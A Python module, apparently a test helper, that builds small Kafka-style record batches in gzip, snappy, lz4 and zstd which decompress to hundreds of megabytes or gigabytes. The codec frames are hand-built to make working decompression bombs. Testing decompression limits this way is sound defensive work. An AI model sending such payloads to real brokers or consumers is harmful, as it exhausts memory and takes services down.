"""Builds small record batches that decompress to hundreds of megabytes, without any compression library but
zlib.
"""

import struct
import zlib

from . import wire

CODECS = {"gzip": 1, "snappy": 2, "lz4": 3, "zstd": 4}


def bomb(codec, value_bytes=0, empty_headers=0, key=b"bomb", first_records=(), timestamp=1000):
    """Returns a valid batch whose last record has a value of zeros, or else many empty headers.

    `first_records` are results of wire.record() that precede it. Its timestamp is `timestamp` +
    len(first_records). A batch stays below 1 MB for up to 20 MB with snappy, 240 MB with lz4, 1 GB with gzip,
    and 2 GB with zstd.
    """
    index = len(first_records)
    start = b"\0" + wire.zigzag(index) + wire.zigzag(index) + wire.zigzag(len(key)) + key
    if empty_headers:
        start, zeros = start + wire.zigzag(0) + wire.zigzag(empty_headers), 2 * empty_headers
    else:
        # The last zero is the number of headers.
        start, zeros = start + wire.zigzag(value_bytes), value_bytes + 1
    prefix = b"".join(first_records) + wire.zigzag(len(start) + zeros) + start
    payload = {"gzip": _gzip, "snappy": _snappy, "lz4": _lz4, "zstd": _zstd}[codec](prefix, zeros)
    return wire.batch(payload, timestamp, attributes=CODECS[codec], count=index + 1)


def _gzip(prefix, zeros):
    stream = zlib.compressobj(wbits=31)
    megabytes, rest = divmod(zeros, 1 << 20)
    pieces = [prefix, *[bytes(1 << 20)] * megabytes, bytes(rest)]
    return b"".join(map(stream.compress, pieces)) + stream.flush()


def _snappy(prefix, zeros):
    """Returns one raw block, which a reader has to decompress as a whole."""
    copies, rest = divmod(zeros - 1, 64)
    literal = prefix + bytes(rest + 1)
    literal_tag, copy_64_bytes = struct.pack("<BH", 61 << 2, len(literal) - 1), b"\xfe\x01\x00"
    return wire.varint(len(prefix) + zeros) + literal_tag + literal + copy_64_bytes * copies


def _lz4(prefix, zeros):
    block_bytes = 1 << 16
    blocks, rest = divmod(zeros, block_bytes)
    # A block has one literal, a match that repeats it, and the five literals with which every block must end.
    full, last = divmod(block_bytes - 6 - 19, 255)
    block = b"\x1f\x00\x01\x00" + b"\xff" * full + bytes([last]) + b"\x50" + bytes(5)
    literal = prefix + bytes(rest)
    header = b"\x04\x22\x4d\x18\x60\x70\x73"  # The blocks are independent, and may have up to 4 MiB.
    return (
        header
        + struct.pack("<I", len(literal) | 1 << 31)
        + literal
        + (struct.pack("<I", len(block)) + block) * blocks
        + bytes(4)
    )


def _zstd(prefix, zeros):
    raw, run, block_bytes = 0, 1, 1 << 17

    def block_header(kind, size, last=False):
        return (size << 3 | kind << 1 | last).to_bytes(3, "little")

    blocks, rest = divmod(zeros - 1, block_bytes)
    header = b"\x28\xb5\x2f\xfd\x00\x88"  # The window has 128 MiB, which is the most that a reader accepts.
    runs = (block_header(run, block_bytes) + b"\0") * blocks + block_header(run, rest + 1, last=True) + b"\0"
    return header + block_header(raw, len(prefix)) + prefix + runs
